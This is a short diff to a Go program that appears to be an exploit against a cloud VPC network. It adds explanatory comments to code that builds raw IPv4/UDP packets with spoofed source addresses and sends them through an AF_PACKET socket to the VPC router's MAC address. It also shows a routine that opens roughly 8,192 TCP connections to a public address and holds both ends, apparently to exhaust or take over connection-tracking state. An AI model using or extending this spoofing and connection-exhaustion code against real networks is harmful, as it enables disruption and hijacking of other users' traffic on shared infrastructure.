@@ -42,7 +42,7 @@ func main() {
 	}
 }
 
-// send gives the router a UDP packet to port 7.
+// send gives the router a raw UDP packet with any source address, from the given port to port 7.
 func send(from, to net.IP, port byte) {
 	p := append(append([]byte{0x45, 0, 0, 28, 0, 0, 0, 0, 64, 17, 0, 0}, from...), to...)
 	sum := uint32(0)
@@ -52,6 +52,7 @@ func send(from, to net.IP, port byte) {
 	sum = sum>>16 + sum&0xffff
 	binary.BigEndian.PutUint16(p[10:], ^uint16(sum+sum>>16))
 	fd := must(syscall.Socket(syscall.AF_PACKET, syscall.SOCK_DGRAM, 0))
+	// 0x0008 is ETH_P_IP in network byte order. Addr is the VPC router's MAC address.
 	must(0, syscall.Sendto(fd, append(p, 0, port, 0, 7, 0, 8, 0, 0), 0, &syscall.SockaddrLinklayer{
 		Protocol: 0x0008, Ifindex: must(net.InterfaceByName("eth0")).Index, Halen: 6,
 		Addr: [8]byte{0x0a, 0xff, 0xff, 0xff, 0xff, 0x01},
@@ -82,6 +83,7 @@ func take(public, target string) {
 	idle := sockets(nil, 150)
 	l := must(net.Listen("tcp4", ":7000"))
 	var connections []net.Conn
+	// Both ends of each connection are kept.
 	for len(connections) < 2*4096 {
 		c, err := net.DialTimeout("tcp4", public+":7000", 3*time.Second)
 		if err != nil {
